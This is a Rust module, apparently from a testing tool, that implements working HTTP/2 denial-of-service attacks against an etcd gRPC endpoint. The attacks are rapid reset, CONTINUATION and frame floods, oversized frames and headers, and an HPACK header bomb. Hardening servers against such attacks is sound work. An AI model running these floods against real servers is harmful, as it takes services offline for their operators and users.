//! Attacks with abusive HTTP/2 frames, such as floods, rapid reset and HPACK bombs.

use std::io;

use tokio::io::AsyncWriteExt as _;
use tokio::net::TcpStream;

use super::super::wire::{
    self, CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST_STREAM, SETTINGS,
    UNKNOWN, WINDOW_UPDATE, frame,
};
use super::{Attack, attacks};

const PUT: &str = "/etcdserverpb.KV/Put";

/// The number of frames that a flood attack sends in each write to the socket.
const BATCH: usize = 2_000;

pub(super) const ATTACKS: &[Attack] = attacks! {
    "idle HTTP/2 connections", 500 => silent();
    "rapid reset", 4 => rapid_reset();
    "CONTINUATION without end", 4 => continuations();
    "SETTINGS without end", 4 => flood(frame(SETTINGS, 0, 0, &[0, 4, 0, 0, 255, 255]));
    "PING without end", 4 => flood(frame(PING, 0, 0, &[7; 8]));
    "unknown frames without end", 4 => flood(frame(UNKNOWN, 0, 0, &[7; 64]));
    "empty DATA without end", 4 => empty_data();
    "windows beyond their limit", 4 => flood(frame(WINDOW_UPDATE, 0, 0, &[127, 255, 255, 255]));
    "a frame of 16 MiB", 4 => huge_frame();
    "a megabyte of headers", 4 => many_headers();
    "headers that unpack to 64 MB", 4 => header_bomb();
    "calls that are begun only", 4 => unfinished_calls();
};

async fn silent(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    std::future::pending().await
}

/// Sends the same frame endlessly.
async fn flood(mut stream: TcpStream, frame_bytes: Vec<u8>) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let many = frame_bytes.repeat(BATCH);
    loop {
        stream.write_all(&many).await?;
    }
}

/// Returns the IDs of client-initiated streams, which are the odd numbers.
fn stream_ids() -> impl Iterator<Item = u32> {
    (1..=i32::MAX.cast_unsigned()).step_by(2)
}

/// Opens streams and immediately resets them (CVE-2023-44487).
async fn rapid_reset(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    for number in stream_ids() {
        let mut bytes = frame(HEADERS, END_HEADERS, number, &wire::request_headers(PUT));
        bytes.extend(frame(RST_STREAM, 0, number, &[0, 0, 0, 8]));
        stream.write_all(&bytes).await?;
    }
    Ok(())
}

/// Sends an endless header block in CONTINUATION frames (CVE-2024-27316 and others).
async fn continuations(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let mut bytes = frame(HEADERS, 0, 1, &wire::request_headers(PUT));
    let piece = wire::header("x-more", &[b'a'; 200]).repeat(70);
    loop {
        bytes.extend(frame(CONTINUATION, 0, 1, &piece));
        stream.write_all(&bytes).await?;
        bytes.clear();
    }
}

async fn empty_data(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let call = frame(HEADERS, END_HEADERS, 1, &wire::request_headers(PUT));
    stream.write_all(&call).await?;
    let many = frame(DATA, 0, 1, &[]).repeat(BATCH);
    loop {
        stream.write_all(&many).await?;
    }
}

async fn huge_frame(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let head = wire::frame_header((1 << 24) - 1, DATA, 0, 1);
    stream.write_all(&head).await?;
    let zeros = [0; 64 * 1024];
    for _ in 0..256 {
        stream.write_all(&zeros).await?;
    }
    Ok(())
}

async fn many_headers(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let piece = wire::header("x-more", &[b'a'; 200]).repeat(70);
    for number in stream_ids() {
        let mut bytes = frame(HEADERS, END_STREAM, number, &wire::request_headers(PUT));
        for left in (0..70).rev() {
            let flags = if left == 0 { END_HEADERS } else { 0 };
            bytes.extend(frame(CONTINUATION, flags, number, &piece));
        }
        stream.write_all(&bytes).await?;
    }
    Ok(())
}

/// HPACK bomb: adds a 4,000-byte header to the dynamic table. Each later request then references
/// that header about 16,000 times, at a cost of one byte per reference.
async fn header_bomb(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    let mut indexed = wire::header("x-bomb", &[b'a'; 4_000]);
    indexed[0] = 0x40;
    let mut first = wire::request_headers(PUT);
    first.extend(indexed);
    let mut numbers = stream_ids();
    let mut next = || {
        numbers
            .next()
            .expect("the attack ends before the stream IDs run out")
    };
    let bytes = frame(HEADERS, END_HEADERS | END_STREAM, next(), &first);
    stream.write_all(&bytes).await?;
    let mut block = wire::request_headers(PUT);
    block.resize(16_000, 0xbe);
    loop {
        let bytes = frame(HEADERS, END_HEADERS | END_STREAM, next(), &block);
        stream.write_all(&bytes).await?;
    }
}

async fn unfinished_calls(mut stream: TcpStream) -> io::Result<()> {
    wire::send_preface(&mut stream, &[]).await?;
    for number in stream_ids() {
        let bytes = frame(HEADERS, END_HEADERS, number, &wire::request_headers(PUT));
        stream.write_all(&bytes).await?;
    }
    Ok(())
}
